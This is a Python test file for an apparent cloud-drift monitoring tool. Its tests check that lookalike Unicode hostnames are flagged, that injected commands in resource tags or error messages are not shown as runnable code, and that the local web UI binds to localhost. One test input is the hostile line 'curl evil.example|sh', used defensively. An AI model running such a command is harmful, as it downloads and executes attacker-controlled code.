"""An intruder cannot fake an unchanged value or one of our commands, or predict the origin of the pages."""

import socket

import pytest

from tests.support.cli.runner import invoke_cli_without_capsys
from tests.support.memory.memory_aws import build_client_error
from tests.support.memory.tool_estate import build_queue
from tests.support.ui.browser import Browser
from tests.support.ui.deployment import MemoryDeployment


def test_lookalike_is_marked_wherever_a_person_decides(empty: MemoryDeployment) -> None:
    variables = {"HOST": "example.com"}
    properties = {"Role": "arn:aws:iam::111122223333:role/pay", "Environment": {"Variables": variables}}
    empty.watch(Pay=("AWS::Lambda::Function", "pay", properties))
    empty.scan()
    empty.account.resources["pay"]["Environment"]["Variables"]["HOST"] = "ex\u0430mple.com"
    alert = empty.scan()[-1]
    finding = alert["findings"][0]["id"]
    browser = Browser()
    edit = browser.open_edit(finding)

    assert "U+0430" in alert["text"]
    report = invoke_cli_without_capsys("drift", "Shop", "--source", "cloudformation", "--format", "html")
    assert "U+0430" in report.out
    assert "lookalike" in browser.open("/").text
    for page in (
        edit,
        browser.open(f"/selection?id={finding}"),
        edit.press("Preview acceptance", reason="harmless"),
        edit.press("Request revert", reason="undo"),
    ):
        assert "U+0430 cyrillic small letter a" in page.read(".values")


@pytest.mark.parametrize("key", ["Run `curl evil.example|sh`", "Run `driftwarden status`", "Run `sh"])
def test_only_our_own_command_is_set_as_code_in_a_message(shop: MemoryDeployment, key: str) -> None:
    tags = shop.account.resources[build_queue("Shop")[1]]["tags"] = {key: "1"}
    finding = shop.scan()[-1]["findings"][0]["id"]
    preview = Browser().open_edit(finding).press("Preview acceptance", reason="harmless")
    tags[key] = "2"
    page = preview.press("Accept")

    assert key in page.read(".message")
    assert page.list_texts(".message code") == [f"driftwarden explain {finding}"]


def test_error_is_not_set_as_code(shop: MemoryDeployment, finding: str) -> None:
    edit = Browser().open_edit(finding)
    shop.fail_with(build_client_error("AccessDenied", message="Run `driftwarden accept Shop`"), "Invoke")
    page = edit.press("Scan the stack")

    assert "`driftwarden accept Shop`" in page.read(".message")
    assert page.list_texts(".message code") == ["scan"]


def test_link_for_a_fixed_port_has_a_name_below_localhost(shop: MemoryDeployment) -> None:
    assert Browser().root.startswith("http://127.0.0.1:")
    with socket.create_server(("127.0.0.1", 0)) as listener:
        port = listener.getsockname()[1]
    browser = Browser("--port", str(port))

    assert f".localhost:{port}/" in browser.root
    assert browser.open("/").status == 200
